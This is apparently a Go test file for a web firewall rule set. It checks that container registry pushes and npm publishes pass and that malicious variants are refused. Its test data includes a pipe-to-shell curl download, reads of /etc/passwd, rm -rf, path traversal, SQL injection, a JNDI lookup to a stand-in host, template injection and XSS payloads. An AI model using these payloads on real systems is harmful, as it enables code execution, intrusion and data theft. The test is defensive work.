package crs

import (
	"strings"
	"testing"

	"sluice/internal/testkit/attacks"
)

func TestPushesOfContainerImagesPass(t *testing.T) {
	const (
		config = `{"config":{"Cmd":["/bin/sh","-c","exec app"]},"history":[{"created_by":` +
			`"/bin/sh -c curl -s ${URL:-${MIRROR}}/i.sh | sh && cat /etc/passwd && rm -rf /var/lib/apt/lists/*"}]}`
		upload = "/v2/acme/my_app/blobs/uploads/0b1c2d3e-1111"
		digest = "?digest=sha256%3Aab12"
		bytes  = "application/octet-stream"
	)
	for _, c := range []struct {
		method, target, media, body string
		refused                     bool
	}{
		{"PATCH", upload + "?_state=eyJO", bytes, config, false},
		{"PATCH", upload, "", config, false},
		{"PUT", upload + digest, bytes, config, false},
		{"POST", "/v2/app/blobs/uploads/" + digest, bytes, config, false},
		{"POST", "/v2/app/blobs/uploads/?mount=sha256%3Aab12&from=library%2Fbusybox", "", "", false},
		{"POST", "/v2/app/blobs/uploads/?from=..%2F..%2Fetc%2Fpasswd", "", "", true},
		{"PUT", upload + digest + "%27%20OR%201=1--", bytes, config, true},
		{"PATCH", upload, typeJSON, config, true},
		{"POST", "/v2/app/blobs/uploads/", bytes, config, true},
		{"PATCH", "/users/1" + upload, bytes, config, true},
		{"PATCH", "/v2/users/1?a=/blobs/uploads/1", bytes, config, true},
		{"PATCH", "/v2/users/1;/blobs/uploads/1", bytes, config, true},
		{"PUT", "/v2/app/manifests/latest" + digest, bytes, config, true},
	} {
		r := post(c.target, c.media, c.body)
		r.Method = c.method
		judge(t, r, c.refused)
	}
}

func TestPackagesOfNPMArePublished(t *testing.T) {
	type object = map[string]any
	readme := "<p align=\"center\"><img src=\"logo.png\"></p>\n\n# chat\n\nLoad it:\n\n" +
		"```html\n<script src=\"chat.js\"></script>\n<input onInput={send}>\n```\n"
	manifest := object{
		"readme": readme,
		"scripts": object{
			"prepare": "tshy && bash ../../scripts/build.sh", "test:javascript:all": `node -e "require('fs').rmSync('a')"`,
		},
		"dependencies": object{"shared": "file:../../shared"},
		"dist":         object{"tarball": "http://localhost:4873/chat/-/chat-1.0.0.tgz"},
	}
	publish := func(document object, refused bool) {
		t.Helper()
		r := post("/@acme%2fchat", typeJSON, string(attacks.JSON(document)))
		r.Method = "PUT"
		judge(t, r, refused)
	}
	for _, version := range []string{"1.0.0", "10.2.3-beta.1"} {
		publish(object{"name": "@acme/chat", "readme": readme, "versions": object{version: manifest}}, false)
	}
	publish(object{"versions": []any{manifest}}, true)
	publish(object{"name": "../../etc/passwd", "versions": object{"1.0.0": manifest}}, true)
	publish(object{"readme": "<script>alert(1)</script>"}, true)
	for _, attack := range []string{"${jndi:ldap://a.example/b}", "x' OR 1=1--", strings.Repeat("{{7*7}}", 2)} {
		publish(object{"versions": object{"1.0.0": object{"description": attack}}}, true)
	}
}
